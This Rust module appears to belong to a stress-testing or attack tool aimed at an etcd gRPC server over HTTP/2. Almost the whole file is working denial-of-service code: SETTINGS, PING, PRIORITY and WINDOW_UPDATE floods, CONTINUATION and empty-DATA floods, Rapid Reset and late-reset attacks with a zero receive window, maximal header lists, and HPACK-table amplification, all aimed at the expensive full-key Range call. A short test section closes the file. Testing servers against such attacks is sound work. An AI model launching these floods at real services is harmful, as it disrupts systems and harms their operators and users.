//! Attacks that send as much as the server reads.

use super::attacker::{Counters, Stream};
use super::frames::{
    CANCEL, CONTINUATION, DATA, END_HEADERS, END_STREAM, GOAWAY, HEAD_BYTES, HEADERS, NEWEST,
    PAYLOAD_BYTES_MAX, PING, PRIORITY, RST_STREAM, SETTINGS, WINDOW_UPDATE, call, frame, hello,
    literal, message, remembered, stream,
};
use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};

/// Approximate size of one write, in bytes.
const BATCH_BYTES: usize = 16 << 10;
/// Calls in one write.
const CALLS: u32 = 50;
/// A list of all keys, the most expensive call.
const RANGE: &str = "/etcdserverpb.KV/Range";
/// `RangeRequest { key: "\0", range_end: "\0" }`.
const EVERYTHING: &[u8] = b"\x0a\x01\0\x12\x01\0";
/// The ACK flag.
const ACK: u8 = 1;

/// A frame repeated to the size of one write.
fn batch(frame: &[u8]) -> Vec<u8> {
    frame.repeat(BATCH_BYTES.div_ceil(frame.len()))
}

pub(super) fn settings() -> Vec<u8> {
    batch(&frame(SETTINGS, 0, 0, &[]))
}

pub(super) fn pings() -> Vec<u8> {
    batch(&frame(PING, 0, 0, b"siegewar"))
}

pub(super) fn ping_answers() -> Vec<u8> {
    batch(&frame(PING, ACK, 0, b"siegewar"))
}

pub(super) fn priorities() -> Vec<u8> {
    // Of a stream that is never opened, dependent on the connection, with weight 1.
    batch(&frame(PRIORITY, 0, 9, &[0, 0, 0, 0, 0]))
}

pub(super) fn window_updates() -> Vec<u8> {
    // An increment of 0 is an error, and so is an overflow.
    batch(&frame(WINDOW_UPDATE, 0, 0, &1_u32.to_be_bytes()))
}

/// A header block that begins, and empty CONTINUATION frames.
pub(super) fn continuations() -> (Vec<u8>, Vec<u8>) {
    let begun = frame(HEADERS, END_STREAM, stream(0), &call(RANGE));
    (begun, batch(&frame(CONTINUATION, 0, stream(0), &[])))
}

/// A call, and empty DATA frames.
pub(super) fn empty_data() -> (Vec<u8>, Vec<u8>) {
    let begun = frame(HEADERS, END_HEADERS, stream(0), &call(RANGE));
    (begun, batch(&frame(DATA, 0, stream(0), &[])))
}

/// Sends the preface and `begun`, then `more` again and again, and reads the answers.
pub(super) async fn repeat(counters: &Counters, connection: Stream, begun: Vec<u8>, more: Vec<u8>) {
    let first = [hello(None), begun].concat();
    flood(counters, connection, std::iter::once(first).chain(std::iter::repeat(more))).await;
}

/// Sends pieces and reads the answers until the server closes the connection.
async fn flood(counters: &Counters, connection: Stream, pieces: impl Iterator<Item = Vec<u8>>) {
    let (mut read, mut write) = tokio::io::split(connection);
    let sending = counters.send(&mut write, pieces);
    let reading = async {
        let mut buffer = vec![0; 64 << 10];
        loop {
            match read.read(&mut buffer).await {
                Ok(count) if count > 0 => counters.count_goaway(has_goaway(&buffer[..count])),
                _ => return,
            }
        }
    };
    // The last answers can still be read after a write has failed.
    tokio::pin!(reading);
    tokio::select! {
        () = sending => reading.await,
        () = &mut reading => {}
    }
}

/// Sends without ever reading.
pub(super) async fn unread(mut connection: Stream, more: Vec<u8>) {
    if connection.write_all(&hello(None)).await.is_err() {
        return;
    }
    while connection.write_all(&more).await.is_ok() {}
}

/// Whether a GOAWAY is among some frames. One that began in an earlier read may be missed.
fn has_goaway(mut bytes: &[u8]) -> bool {
    while let Some(head) = bytes.get(..HEAD_BYTES) {
        if head[3] == GOAWAY {
            return true;
        }
        let length = usize::from(head[0]) << 16 | usize::from(head[1]) << 8 | usize::from(head[2]);
        bytes = bytes.get(HEAD_BYTES + length..).unwrap_or_default();
    }
    false
}

/// Pieces in which each stream id is used once, until there are no more ids.
fn streams(mut piece: impl FnMut(u32) -> Vec<u8>) -> impl Iterator<Item = Vec<u8>> {
    let rounds = (1 << 30) / CALLS;
    (0..rounds).map(move |round| {
        Vec::from_iter((0..CALLS).map(|number| piece(stream(CALLS * round + number)))).concat()
    })
}

/// Calls that are reset at once.
pub(super) async fn rapid_resets(counters: &Counters, connection: Stream) {
    let block = call(RANGE);
    let pieces = streams(|stream| {
        let mut piece = frame(HEADERS, END_HEADERS, stream, &block);
        piece.extend(frame(RST_STREAM, 0, stream, &CANCEL.to_be_bytes()));
        piece
    });
    flood(counters, connection, std::iter::once(hello(None)).chain(pieces)).await;
}

/// Calls that are reset while the server works on them.
pub(super) async fn late_resets(counters: &Counters, connection: Stream) {
    let block = call(RANGE);
    let everything = message(EVERYTHING);
    let mut before: Option<u32> = None;
    let pieces = streams(move |stream| {
        let mut piece = frame(HEADERS, END_HEADERS, stream, &block);
        piece.extend(frame(DATA, END_STREAM, stream, &everything));
        // The previous call has been read by now, and probably not answered.
        if let Some(before) = before.replace(stream) {
            piece.extend(frame(RST_STREAM, 0, before, &CANCEL.to_be_bytes()));
        }
        piece
    });
    // With a window of 0 the server cannot send the answers.
    flood(counters, connection, std::iter::once(hello(Some(0))).chain(pieces)).await;
}

/// Calls with as many headers as fit into a frame, and no body.
pub(super) async fn header_lists(counters: &Counters, connection: Stream) {
    let mut block = call(RANGE);
    for n in 0_u32.. {
        let before = block.len();
        literal(&mut block, format!("x-{n}").as_bytes(), &[b'v'; 100]);
        if block.len() > PAYLOAD_BYTES_MAX {
            block.truncate(before);
            break;
        }
    }
    let pieces = streams(|stream| frame(HEADERS, END_HEADERS, stream, &block));
    flood(counters, connection, std::iter::once(hello(None)).chain(pieces)).await;
}

/// Calls that repeat one large header of the HPACK table, at one byte each.
pub(super) async fn hpack_bombs(counters: &Counters, connection: Stream) {
    let mut first = call(RANGE);
    // The table has 4,096 bytes.
    remembered(&mut first, b"x", &[b'v'; 4_000]);
    let hello = [hello(None), frame(HEADERS, END_HEADERS, stream(0), &first)].concat();
    let mut block = call(RANGE);
    block.extend([NEWEST; 8 << 10]);
    let pieces = streams(|stream| frame(HEADERS, END_HEADERS, stream + 2, &block));
    flood(counters, connection, std::iter::once(hello).chain(pieces)).await;
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn a_goaway_is_found_among_frames() {
        let mut bytes = [frame(PING, ACK, 0, &[0; 8]), frame(SETTINGS, ACK, 0, &[])].concat();
        assert!(!has_goaway(&bytes));
        bytes.extend(frame(GOAWAY, 0, 0, &[0; 8]));
        assert!(has_goaway(&bytes));
    }

    #[test]
    fn batches_are_whole_frames() {
        for more in [settings(), pings(), priorities(), window_updates(), continuations().1] {
            let length = HEAD_BYTES + usize::from(more[2]);
            assert_eq!(more.len() % length, 0);
            assert!(more.len() >= BATCH_BYTES);
        }
    }
}
